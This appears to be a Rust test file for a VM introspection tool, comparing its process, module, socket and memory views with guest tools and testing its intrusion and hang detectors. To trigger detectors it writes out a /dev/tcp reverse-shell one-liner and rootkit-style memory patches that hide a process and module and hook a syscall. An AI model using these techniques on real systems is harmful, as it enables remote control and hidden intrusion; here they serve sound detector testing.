//! Compares the views of `pollux observe` with `ps`, `lsmod`, `ss` and `/proc` inside a Debian guest, and checks the
//! problems that its detectors report (*findings*). One test, which needs no Debian, checks that observers cannot
//! disturb a VM.

use crate::common::guest::*;
use crate::common::*;
use pollux_machine::{CowSnapshot, HeapMemory, Restore, RestoreBuilder};
use pollux_observer::detect::Thresholds;
use pollux_observer::{Kernel, MemoryView, Registers, SnapshotView};
use pollux_replica::inspect::InspectClient;
use pollux_riscv::RiscvMachine;
use pollux_types::Icount;
use serde_json::Value;
use std::collections::{BTreeMap, BTreeSet};
use std::io::Write;
use std::ops::Range;
use std::path::Path;
use std::process::Command;
use std::time::Duration;

/// Collapses runs of whitespace to one space.
fn normalize_spaces(line: &str) -> String {
    line.split_whitespace().collect::<Vec<_>>().join(" ")
}

fn observe(dir: &Path, target: &str, view: &[&str]) -> Value {
    serde_json::from_str(&run_ok(dir, &[&["observe", "--json", target], view].concat())).expect("parse the JSON")
}

/// Returns the named fields of each object, joined with spaces.
fn fields(objects: &Value, names: &[&str]) -> Vec<String> {
    let text = |value: &Value| value.as_str().map_or_else(|| value.to_string(), str::to_owned);
    let line = |object: &Value| names.iter().map(|name| text(&object[*name])).collect::<Vec<_>>().join(" ");
    objects.as_array().expect("the value is an array").iter().map(line).collect()
}

/// The output of the guest's own tools.
struct GuestOutput {
    processes: Vec<String>,
    modules: Vec<String>,
    mounts: Vec<String>,
    listening: Vec<String>,
    log: Vec<String>,
    files: Vec<String>,
    maps: Vec<String>,
    stack: Vec<String>,
    proc: [(&'static str, Vec<String>); 5],
    redis: String,
}

impl GuestOutput {
    fn collect(vm: &mut Vm) -> Self {
        vm.wait_for_shell();
        let redis = vm.run_command("pidof redis-server").concat();
        let links = format!("for f in $(ls /proc/{redis}/fd | sort -n); do readlink /proc/{redis}/fd/$f; done");
        Self {
            modules: vm.run_command("lsmod | tail -n +2"),
            mounts: vm.run_command("cat /proc/mounts"),
            listening: vm.run_command("ss -Htlnp | awk '{print $4}'"),
            log: vm.run_command("dmesg"),
            files: vm.run_command(&links),
            maps: vm.run_command(&format!("cat /proc/{redis}/maps")),
            stack: vm.run_command("cat /proc/1/stack"),
            proc: ["version", "cmdline", "1/comm", "1/environ", "1/status"]
                .map(|file| (file, vm.run_command(&format!(r"tr '\0' '\n' < /proc/{file}")))),
            processes: vm.run_command("ps -eo pid,ppid,uid,rss,comm --no-headers"),
            redis,
        }
    }

    /// Compares this output with the observer's views of `target`.
    fn check(&self, dir: &Path, target: &str) {
        let observe_view = |view: &[&str]| observe(dir, target, view);
        for (file, output) in &self.proc {
            let observed: Vec<String> =
                serde_json::from_value(observe_view(&["cat-proc", file])).expect("the view is an array of lines");
            assert!(
                !observed.is_empty() && observed.iter().all(|line| output.contains(line)),
                "{observed:?}\n{output:?}"
            );
        }
        // Kernel threads start and exit at any time, and so does `ps`.
        let stable = |lines: &[String], kernel_threads: bool| -> BTreeSet<String> {
            let lines = lines.iter().map(|line| normalize_spaces(line)).filter(|line| {
                let parent = line.split(' ').nth(1);
                (parent == Some("2")) == kernel_threads && !line.ends_with(" ps") && !line.ends_with(" bash")
            });
            lines.collect()
        };
        let processes = observe_view(&["ps"]);
        let observed = fields(&processes, &["pid", "ppid", "uid", "rss_kib", "comm"]);
        assert_eq!(stable(&observed, false), stable(&self.processes, false));
        let threads = [&observed, &self.processes].map(|lines| stable(lines, true));
        let common = threads[0].intersection(&threads[1]).count();
        assert!(common + 5 >= threads[1].len() && common > 15, "{threads:?}");
        assert!(observed.len() > 30, "{observed:?}");
        let modules = observe_view(&["modules"]);
        let users = |module: &Value| fields(&module["used_by"], &[]).len();
        let observed = fields(&modules, &["name", "size", "uses"]);
        let expected = self.modules.iter().map(|line| line.split_whitespace().take(3).collect::<Vec<_>>().join(" "));
        assert_eq!(observed, expected.collect::<Vec<_>>());
        assert!(modules.as_array().expect("the value is an array").iter().any(|module| users(module) > 0), "{modules}");
        let mounts = fields(&observe_view(&["mounts"]), &["device", "path", "kind", "options"]);
        assert_eq!(mounts.len(), self.mounts.len());
        for (observed, output) in mounts.iter().zip(&self.mounts) {
            assert!(output.starts_with(observed), "{observed}\n{output}");
        }
        let sockets = observe_view(&["sockets"]);
        let listening = fields(&sockets, &["state", "local"]).into_iter();
        let listening: Vec<String> = listening.filter_map(|line| Some(line.strip_prefix("LISTEN ")?.into())).collect();
        let tcp: Vec<String> = listening.into_iter().filter(|local| local.contains(':')).collect();
        assert_eq!(tcp, self.listening);
        assert!(sockets.to_string().contains(&format!("\"pid\":{}", self.redis)), "{sockets}");
        let log = fields(&observe_view(&["dmesg"]), &["text"]).join("\n");
        let text = |line: &String| line.split_once("] ").map_or(line.clone(), |(_, text)| text.into());
        let output = self.log.iter().map(text).collect::<Vec<_>>().join("\n");
        assert!(log.starts_with(&output), "{log}\n\n{output}");
        assert_eq!(fields(&observe_view(&["files", &self.redis]), &["name"]), self.files);
        let number = |field: &Value| field.as_u64().expect("the value is a number");
        let maps = observe_view(&["maps", &self.redis]);
        let maps = maps.as_array().expect("the value is an array").iter().map(|mapping| {
            let [start, end, offset] = ["start", "end", "offset"].map(|field| number(&mapping[field]));
            let [mode, name] = ["mode", "name"].map(|field| mapping[field].as_str().expect("the value is text"));
            format!("{start:x}-{end:x} {mode} {offset:08x} {name}").trim_end().to_owned()
        });
        // Drop the device and inode columns.
        let output = self.maps.iter().map(|line| {
            let fields: Vec<&str> = line.split_whitespace().collect();
            [&fields[..3], &fields[5..]].concat().join(" ")
        });
        assert_eq!(maps.collect::<Vec<_>>(), output.collect::<Vec<_>>());
        let stack = observe_view(&["stack", "1"]);
        let output: Vec<&str> = self.stack.iter().map(|line| line.trim_start_matches("[<0>] ")).collect();
        assert_eq!(stack[0]["stack"], serde_json::json!(output));
        let load = observe_view(&["load"]);
        assert_eq!((load["hostname"].as_str(), load["cpu"]["some"].is_array()), (Some("pollux"), true), "{load}");
    }
}

#[test]
#[ignore = "needs a Debian image, gdb-multiarch and binutils"]
fn soak_observer_views_match_the_guest_tools() {
    pollux_testing::require!("gdb-multiarch");
    let image = image();
    let dir = tempfile::tempdir().expect("create a temporary directory");
    let dir_path = dir.path();
    let disk = fresh_disk(image, dir_path.join("disk.img"));
    let log = dir_path.join("log").display().to_string();
    let end = dir_path.join("end").display().to_string();
    let args = [strings(&["--record", &log]), kernel_args(image, &disk)].concat();
    let mut vm = Vm::start(dir_path, &args);
    let output = GuestOutput::collect(&mut vm);
    let run = |args: &[&str]| run_ok(dir_path, args);
    run(&["stop", "vm", "--force"]);
    assert!(vm.process.wait(Duration::from_secs(30)).is_some(), "{}", vm.process.log());
    run(&["debug", "replay", &log, "--quiet", "--snapshot", &end]);
    output.check(dir_path, &end);
    assert_eq!(observe(dir_path, &end, &["check"]), serde_json::json!([]), "a healthy guest has no findings");
    check_intrusion_detectors(Path::new(&end));
    check_last_call(dir_path, &log);
    check_last_exec_and_exit(dir_path, &log);
    check_symbols_and_core(dir_path, &end);
    check_gdb_threads(dir_path, &log);
    let early = observe(dir_path, &log, &["--at", "200000000", "dmesg"]);
    let first = early[0]["text"].as_str().expect("the output has a line");
    assert!(first.starts_with("Linux version"), "{first}");
}

/// The commands that the test ran in the guest have exited by the end of the recording.
fn check_last_call(dir: &Path, log: &str) {
    let (code, output) = pollux(dir, &["debug", "last-call", log, "do_exit", "--json"]);
    assert_eq!(code, Some(0), "{output}");
    let event: Value = serde_json::from_str(&output).expect("parse the JSON");
    let text = |name: &str| event[name].as_str().expect("the value is text").to_owned();
    assert!(text("location").starts_with("do_exit"), "{output}");
    assert!(text("task").ends_with(", kernel") && text("task").contains('('), "{output}");
}

/// Finds the start and the exit of `ps`.
fn check_last_exec_and_exit(dir: &Path, log: &str) {
    let find = |command: &str, argument: &str| {
        let (_, output) = pollux(dir, &["debug", command, log, argument, "--json"]);
        serde_json::from_str::<Value>(&output).expect(&output)
    };
    let exec = find("last-exec", "ps");
    assert_eq!(exec["program"], "/usr/bin/ps");
    let exit = find("last-exit", &exec["task"]["pid"].to_string());
    assert!(exit["status"] == 0 && exit["task"]["comm"] == "ps", "{exit}");
    assert!(exec["icount"].as_u64() < exit["icount"].as_u64());
}

/// Checks that binutils read the symbol file and the core file, and that both match the guest's memory.
fn check_symbols_and_core(dir: &Path, snapshot: &str) {
    let files = ["symbols", "core"].map(|view| (view, dir.join(view).display().to_string()));
    for (view, file) in &files {
        let (code, output) = pollux(dir, &["observe", snapshot, view, file]);
        assert_eq!(code, Some(0), "{output}");
        let (code, output) = pollux(dir, &["observe", snapshot, view, file]);
        assert!(code == Some(1) && output.contains("exists"), "an existing file is not overwritten: {output}");
    }
    let run = |tool: &str, args: &[&str]| {
        let output = Command::new(tool).args(args).output().expect("run the binutils tool");
        assert!(output.status.success(), "{}", String::from_utf8_lossy(&output.stderr));
        String::from_utf8_lossy(&output.stdout).into_owned()
    };
    let symbols = run("riscv64-linux-gnu-nm", &[&files[0].1]);
    let address = |name: &str| {
        let line = symbols
            .lines()
            .find(|line| line.split_whitespace().nth(2) == Some(name))
            .expect("the symbol file has the symbol");
        u64::from_str_radix(&line[..16], 16).expect("parse the address")
    };
    assert!(address("_stext") < address("do_exit") && address("do_exit") < address("_etext"));
    let banner = address("linux_banner");
    let start = format!("--start-address={banner:#x}");
    let end = format!("--stop-address={:#x}", banner + 16);
    let dump = run("riscv64-linux-gnu-objdump", &["-s", &start, &end, &files[1].1]);
    assert!(dump.contains("Linux version"), "{dump}");
    let notes = run("riscv64-linux-gnu-readelf", &["--notes", &files[1].1]);
    assert!(notes.contains("VMCOREINFO") && notes.contains("NT_PRSTATUS"), "{notes}");
}

/// Checks that gdb shows each task as a thread with a backtrace. It uses the symbol file from the previous
/// check.
fn check_gdb_threads(dir: &Path, log: &str) {
    let (code, output) = pollux(dir, &["debug", "last-call", log, "do_exit", "--json"]);
    assert_eq!(code, Some(0), "{output}");
    let event: Value = serde_json::from_str(&output).expect("parse the JSON");
    let go = format!("monitor go {}", event["icount"]);
    let symbols = dir.join("symbols");
    let symbols = format!("symbol-file {}", symbols.display());
    let refresh = "maintenance flush register-cache";
    let output =
        gdb(log, &[&go, refresh, &symbols, "info threads", "thread 3", "backtrace", "thread 1", "reverse-stepi"]);
    let output = output.join("\n");
    for text in ["redis-server (", "kthreadd (2)", "in kthreadd ()", "in ret_from_fork"] {
        assert!(output.contains(text), "{text}: {output}");
    }
    assert!(!output.contains("without sending a thread-id"), "{output}");
}

#[test]
#[ignore = "needs a Debian image"]
fn both_replicas_can_be_observed_while_running() {
    let dir = tempfile::tempdir().expect("create a temporary directory");
    let dir_path = dir.path();
    let (mut vm, _backup) = start_debian_pair(dir_path, &[], &[]);
    let output = GuestOutput::collect(&mut vm);
    // The primary releases output only after the backup has the log for it, so the backup can reach every state that
    // the test has seen.
    output.check(dir_path, "backup");
    output.check(dir_path, "vm");
    assert_eq!(status(dir_path, "vm").expect("query the status").role, Role::Primary, "{}", vm.process.log());
}

/// Reads the whole guest memory.
fn read_all(session: &mut InspectClient) -> Vec<u8> {
    let (start, end) = session.state.memory;
    let mut all = vec![0; (end - start) as usize];
    for (addr, part) in (start..).step_by(128 << 10).zip(all.chunks_mut(128 << 10)) {
        assert!(session.read(addr, part).expect("receive a response"), "{addr:#x}");
    }
    all
}

#[test]
fn sessions_are_consistent_and_cannot_harm_the_vm() {
    let pair = Pair::start(&PairOptions::default());
    let mut client = pair.client();
    let count = |client: &mut Client| client.call("INC", "", TIMEOUT).expect("the guest answers");
    for instance in ["vm", "backup"] {
        let replica = replica(&pair.dir, instance);
        let mut session = InspectClient::open(&replica).expect("open a session");
        let before = read_all(&mut session);
        for _ in 0..20 {
            count(&mut client);
            // Keep the session alive; an idle one times out.
            assert!(!session.read(0, &mut [0; 8]).expect("receive a response"), "address 0 is not RAM");
        }
        assert!(before == read_all(&mut session), "{instance}: the session's memory stays fixed while the guest runs");
        assert!(before.iter().any(|byte| *byte != 0));
        assert_eq!(session.find(0, "no page begins so").expect("receive a response"), None);
        drop(session);
        let later = read_all(&mut InspectClient::open(&replica).expect("open a session"));
        assert!(before != later, "{instance}: a new session sees newer memory");
        // One client stays silent, one disconnects and one sends garbage; the next one is served all the same.
        let open = || {
            let mut connection = replica.open(ReplicaRequest::Inspect).expect("open a session");
            connection.receive::<pollux_api::InspectSnapshotInfo>().expect("the snapshot is taken");
            connection
        };
        let mut silent = InspectClient::open(&replica).expect("open a session");
        drop(open());
        let error = silent.read(0, &mut [0; 8]).expect_err("the silent session has ended");
        assert!(error.message.contains("has sent no request"), "{instance}: {error}");
        let mut garbage = open();
        garbage.stream().write_all(b"{\"read\":[1]}\n").expect("send the message");
        garbage.receive::<serde_json::Value>().expect_err("the session ends");
        count(&mut client);
        read_all(&mut InspectClient::open(&replica).expect("open a session"));
    }
    let (_, error) = run_expect_err(&pair.dir, &["observe", "vm", "ps"]);
    assert!(error.message.contains("no CPU has paging enabled"), "{error}");
    assert_eq!(run_expect_err(&pair.dir, &["observe", "vm", "ps", "--at", "1"]).1.code, ErrorCode::Unsupported);
    let primary = pair.primary_status().expect("query the status");
    let backup = pair.backup_status().expect("query the status");
    assert_eq!((primary.role, backup.role), (Role::Primary, Role::Backup));
}

/// A view of a guest's memory with some words replaced, as a rootkit would replace them.
struct PatchedMemory<'a> {
    view: &'a dyn MemoryView,
    patches: BTreeMap<u64, u64>,
}

impl MemoryView for PatchedMemory<'_> {
    fn icount(&self) -> Icount {
        self.view.icount()
    }
    fn memory(&self) -> Range<u64> {
        self.view.memory()
    }
    fn harts(&self) -> Vec<Registers> {
        self.view.harts()
    }
    fn read(&self, addr: u64, to: &mut [u8]) -> bool {
        let is_mapped = self.view.read(addr, to);
        for (at, word) in &self.patches {
            for (at, byte) in (*at..).zip(word.to_le_bytes()) {
                if let Some(target) = at.checked_sub(addr).and_then(|offset| to.get_mut(offset as usize)) {
                    *target = byte;
                }
            }
        }
        is_mapped
    }
}

/// Hides a process and a module and hooks a syscall in a healthy guest's memory, and checks that each is
/// detected.
fn check_intrusion_detectors(snapshot: &Path) {
    let mut builder = RiscvMachine::builder(Box::new(HeapMemory));
    builder.push(&std::fs::read(snapshot).expect("read the snapshot file")).expect("load the snapshot");
    let mut machine = builder.finish().expect("restore the machine");
    machine.begin_snapshot();
    let view = SnapshotView::new(&machine);
    let kernel = Kernel::open(&view).expect("find the guest kernel");
    let detect = |at: u64, word: u64| {
        let patches = BTreeMap::from([(kernel.physical_address(at).expect("the address is in RAM"), word)]);
        let patched = PatchedMemory { view: &view, patches };
        let detect = Kernel::open(&patched).expect("find the guest kernel").run_all_detectors(&Thresholds::default());
        assert_eq!(detect.len(), 1, "{detect:?}");
        assert_eq!(detect[0].detector, "intrusion");
        detect[0].message.clone()
    };
    let leaders = kernel.thread_group_leaders();
    let redis = leaders.iter().position(|task| task.read_string("comm").is_some_and(|comm| comm == "redis-server"));
    let redis = redis.expect("redis-server is running");
    let before = leaders[redis - 1].addr_of("tasks").expect("the task has the field");
    let hidden = detect(before, leaders[redis].read_u64("tasks.next").expect("the task has the field"));
    assert!(hidden.contains("process redis-server is hidden"), "{hidden}");
    let modules = kernel.symbol("modules").expect("find the module list");
    let second =
        kernel.read_u64(modules).and_then(|first| kernel.read_u64(first)).expect("at least two modules are loaded");
    let hidden = detect(modules, second);
    assert!(hidden.contains(&format!("module {} is hidden", kernel.modules()[0].name)), "{hidden}");
    let syscall_table = kernel.symbol("sys_call_table").expect("find the syscall table");
    let hooked = detect(syscall_table + 61 * 8, kernel.modules()[0].base + 16);
    assert_eq!(hooked, "syscall 61 is redirected outside the kernel");
}

#[test]
#[ignore = "needs a Debian image"]
fn soak_detectors_find_intrusions_and_hangs() {
    let image = image();
    let dir = tempfile::tempdir().expect("create a temporary directory");
    let dir_path = dir.path();
    let disk = fresh_disk(image, dir_path.join("disk.img"));
    let mut vm = Vm::start(dir_path, &kernel_args(image, &disk));
    vm.wait_for("root@pollux");
    let wait_for_finding = |text: &str| {
        eventually(text, || {
            let findings = observe(dir_path, "vm", &["check", "--hung", "2s"]);
            findings
                .as_array()?
                .iter()
                .find(|finding| finding["message"].as_str().is_some_and(|w| w.contains(text)))
                .cloned()
        })
    };
    assert_eq!(observe(dir_path, "vm", &["check"]), serde_json::json!([]));
    // A reverse shell, and a program whose file is deleted.
    vm.type_line("exec 9<>/dev/tcp/127.0.0.1/6379; { sh <&9 >&9 & }; exec 9<&-");
    assert_eq!(wait_for_finding("sh is a reverse shell connected to 127.0.0.1:6379")["detector"], "intrusion");
    vm.type_line("pkill -x sh; cp /bin/sleep /tmp/x && { /tmp/x 999 & } && sleep 1; rm /tmp/x");
    let deleted_executable = wait_for_finding("x runs from a deleted executable");
    assert_eq!(deleted_executable["evidence"][0], "/tmp/x (deleted)");
    // Overflow the listen backlog by one connection.
    vm.type_line("pkill -x x; pkill -STOP redis; for i in $(seq 512); do exec {c}<>/dev/tcp/127.0.0.1/6379; done");
    let full_queue = wait_for_finding("accept queue of 0.0.0.0:6379");
    assert!(full_queue["evidence"].to_string().contains("redis-server"), "{full_queue}");
    vm.type_line("pkill -CONT redis");
    // `watch` reports the finding too, and runs its action.
    let received = dir_path.join("heard").display().to_string();
    let args =
        ["observe", "vm", "watch", "--hung", "2s", "--json", "--on", &format!("hung-task=exec:cat > {received}")];
    let watcher = spawn(dir_path, "watcher", &[], &strings(&args));
    // A write to a frozen file system blocks uninterruptibly.
    vm.type_line("fsfreeze -f / && { touch /stuck & }");
    let hung = wait_for_finding("touch has been in uninterruptible sleep");
    assert_eq!((hung["detector"].as_str(), hung["kind"].as_str()), (Some("hang"), Some("hung-task")));
    assert!(hung["evidence"].to_string().contains("percpu_rwsem_wait"), "{hung}");
    let json = eventually("the action has run", || {
        serde_json::from_str::<Value>(&std::fs::read_to_string(&received).ok()?).ok()
    });
    assert_eq!((json["event"].as_str(), json["workload"].as_str()), (Some("found"), Some("vm")));
    let status_with_finding = || {
        status(dir_path, "vm")
            .ok()
            .filter(|status| status.findings.clone().unwrap_or_default().concat().contains("touch has been in"))
    };
    eventually("the status lists the finding", status_with_finding);
    drop(watcher);
}
